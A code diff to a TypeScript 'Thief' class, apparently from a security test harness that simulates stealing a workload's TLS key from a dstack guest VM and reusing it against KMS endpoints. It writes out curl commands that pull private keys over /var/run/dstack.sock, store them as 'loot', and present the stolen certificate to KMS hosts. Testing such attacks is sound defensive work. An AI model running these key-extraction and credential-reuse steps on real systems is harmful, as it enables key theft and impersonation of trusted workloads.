@@ -3,25 +3,28 @@ import type { Operator } from './operator.js';
 
 export class Thief {
   readonly #operator: Operator;
+  readonly #loot: string;
 
-  private constructor(operator: Operator) {
+  private constructor(operator: Operator, loot: string) {
     this.#operator = operator;
+    this.#loot = loot;
   }
 
   static async steal(operator: Operator, kms: string, version: number): Promise<Thief> {
     const { cloud } = operator;
-    await cloud.stealKeys(kms, 'loot');
+    const loot = `loot-${version}`;
+    await cloud.stealKeys(kms, loot);
     const request = '{"subject":"web","usage_ra_tls":true,"usage_client_auth":true}';
     const answer = await cloud.google
       .instance('web')
       .guest.run(`curl -sS --unix-socket /var/run/dstack.sock http://localhost/GetTlsKey -d '${request}'`);
     const { key, certificate_chain: chain } = JSON.parse(answer) as { key: string; certificate_chain: string[] };
-    cloud.write('loot/web.key', key);
-    cloud.write('loot/web.crt', chain.join(''));
+    cloud.write(`${loot}/web.key`, key);
+    cloud.write(`${loot}/web.crt`, chain.join(''));
     await operator.run(
-      `jq '{api_version: 1, vm_config}' apps/web/${version}/shared/.sys-config.json >~/loot/request.json`,
+      `jq '{api_version: 1, vm_config}' apps/web/${version}/shared/.sys-config.json >~/${loot}/request.json`,
     );
-    return new Thief(operator);
+    return new Thief(operator, loot);
   }
 
   /** What a KMS answers the stolen key of the workload. */
@@ -38,7 +41,10 @@ export class Thief {
 
   async #ask(kms: string, method: string, name: string): Promise<Record<string, unknown>> {
     const url = `https://${kms}.example.com:12001/prpc/${method}?json`;
-    const options = `--cert ~/loot/${name}.crt --key ~/loot/${name}.key --data @$HOME/loot/request.json`;
-    return JSON.parse(await this.#operator.run(`curl -sSk ${options} '${url}'`)) as Record<string, unknown>;
+    const at = `$HOME/${this.#loot}`;
+    const options = `--cert ${at}/${name}.crt --key ${at}/${name}.key --data @${at}/request.json --max-time 20`;
+    // A machine without keys speaks no TLS.
+    const answer = await this.#operator.run(`curl -sk ${options} '${url}' || echo '{"silent":true}'`);
+    return JSON.parse(answer) as Record<string, unknown>;
   }
 }
